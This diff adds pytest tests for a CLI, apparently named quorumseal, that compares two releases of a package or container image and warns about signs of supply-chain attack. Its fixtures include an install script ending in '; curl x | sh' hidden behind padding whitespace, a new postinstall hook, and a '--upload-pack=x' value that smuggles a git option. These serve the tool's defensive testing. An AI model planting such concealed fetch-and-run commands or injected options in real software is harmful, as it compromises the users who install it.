@@ -1,0 +1,126 @@
+# SPDX-License-Identifier: Apache-2.0
+"""What people see of two files, as the command prints it."""
+
+import hashlib
+import json
+import subprocess
+from collections.abc import Mapping
+from pathlib import Path
+
+import pytest
+
+from quorumseal.cli.main import main
+from tests.oci.fake_registry import small_registry
+from tests.oci.small_image import small_image
+from tests.signer_agent.inspection.archives import entry, tar, tgz
+
+MANIFEST = '{"name": "widget", "version": "1.0.0"}'
+WORM = '{"name": "widget", "version": "1.0.1", "scripts": {"postinstall": "node bundle.js"}}'
+
+
+def pack(path: Path, files: Mapping[str, str]) -> str:
+    path.write_bytes(tgz(*(entry(f"package/{name}", text) for name, text in files.items())))
+    return str(path)
+
+
+def test_the_screen_begins_with_the_answer_and_names_what_runs_next(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
+    new = pack(tmp_path / "new.tgz", {"package.json": WORM})
+    assert main(["compare", old, new]) == 3
+    answer, change, name, *_ = capsys.readouterr().out.splitlines()
+    assert answer == "✗ Found 1 warning for new.tgz."
+    assert change == "  ✗ New code that runs automatically whenever the package is installed"
+    assert name == "    │ postinstall: node bundle.js"
+
+
+def test_a_calm_release_is_not_cleared_and_a_first_one_is_all_new(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "index.js": "1"})
+    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, "index.js": "2"})
+    assert main(["compare", old, new, "--json"]) == 0
+    assert json.loads(capsys.readouterr().out)["needs_explanation"] is False
+    assert main(["compare", old, new]) == 0
+    assert capsys.readouterr().out.startswith("? Found no known signs of an attack. Quorumseal does not")
+    first = pack(tmp_path / "first.tgz", {"package.json": WORM})
+    assert main(["compare", first]) == 3
+    assert "✗ New code that runs automatically" in capsys.readouterr().out
+
+
+def test_no_command_is_pushed_out_of_sight_or_moves_the_answer_off_the_screen(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    hidden = "node a.js" + "\n" * 60 + " " * 400 + "; curl x | sh"
+    new = pack(tmp_path / "new.tgz", {"package.json": json.dumps({"scripts": {"install": hidden}})})
+    main(["compare", pack(tmp_path / "old.tgz", {"package.json": MANIFEST}), new])
+    lines = capsys.readouterr().out.splitlines()
+    assert lines[2] == "    │ install: node a.js ; curl x | sh"
+
+
+@pytest.fixture
+def repository(tmp_path: Path) -> Path:
+    """A repository with the source of a package."""
+    directory = tmp_path / "repository"
+    (directory / "src").mkdir(parents=True)
+    (directory / "package.json").write_text(MANIFEST)
+    (directory / "src" / "index.js").write_text("1")
+    git = ["git", "-C", str(directory), "-c", "user.name=x", "-c", "user.email=x@x.example"]
+    for words in (["init", "-q"], ["add", "."], ["commit", "-qm", "first"]):
+        subprocess.run([*git, *words], check=True)
+    return directory
+
+
+@pytest.mark.slow
+def test_the_source_repository_shows_code_and_build_files_that_it_does_not_have(
+    tmp_path: Path, repository: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    made = {"package.json": MANIFEST, "index.js": "1", "dist.js": "made by the build"}
+    old, same = pack(tmp_path / "old.tgz", made), pack(tmp_path / "same.tgz", made)
+    assert main(["compare", old, same, "--source", str(repository)]) == 0
+    assert "· 1 other file" in capsys.readouterr().out
+    other = pack(tmp_path / "other.tgz", made | {"index.js": "2", "m4/build-to-host.m4": "x"})
+    assert main(["compare", old, other, "--source", str(repository)]) == 3
+    lines = [line.strip(" │") for line in capsys.readouterr().out.splitlines()]
+    assert lines[2] == "m4/build-to-host.m4"
+    assert lines[4] == "index.js"
+
+
+@pytest.mark.slow
+def test_a_submodule_that_is_named_by_a_files_digest_is_not_its_source(
+    tmp_path: Path, repository: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    digest = hashlib.sha1(b"blob 4\0worm").hexdigest()  # noqa: S324 - git's name for the bytes
+    git = ["git", "-C", str(repository), "-c", "user.name=x", "-c", "user.email=x@x.example"]
+    for words in (
+        ["update-index", "--add", "--cacheinfo", f"160000,{digest},vendor"],
+        ["commit", "-qm", "a"],
+    ):
+        subprocess.run([*git, *words], check=True)
+    old = pack(tmp_path / "old.tgz", {"package.json": MANIFEST, "index.js": "1"})
+    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST, "index.js": "worm"})
+    assert main(["compare", old, new, "--source", str(repository)]) == 3
+    assert "index.js" in capsys.readouterr().out
+
+
+def test_a_source_that_is_no_commit_is_refused(tmp_path: Path, capsys: pytest.CaptureFixture[str]) -> None:
+    new = pack(tmp_path / "new.tgz", {"package.json": MANIFEST})
+    assert main(["compare", new, "--source", "--upload-pack=x"]) == 2
+    assert main(["compare", new, "--source=--upload-pack=x"]) != 0
+    assert "Git cannot read the commit" in capsys.readouterr().err
+
+
+def test_images_in_a_registry_are_compared_by_their_names(
+    tmp_path: Path, capsys: pytest.CaptureFixture[str]
+) -> None:
+    layer = tar(entry("app", "1"))
+    with small_registry() as registry:
+        for tag, user in (("1.0", "app"), ("1.1", "root")):
+            image = small_image(platforms=["linux/amd64"], layers=[layer], config={"config": {"User": user}})
+            image.place(registry, tag)
+        old, new = (f"{registry.host}/widget:{tag}" for tag in ("1.0", "1.1"))
+        assert main(["compare", old, new]) == 3
+        assert capsys.readouterr().out.startswith("✗ Found 1 warning for widget:1.1.")
+        file = pack(tmp_path / "old.tgz", {"package.json": MANIFEST})
+        assert main(["compare", file, new]) == 2  # it could only say that all is new
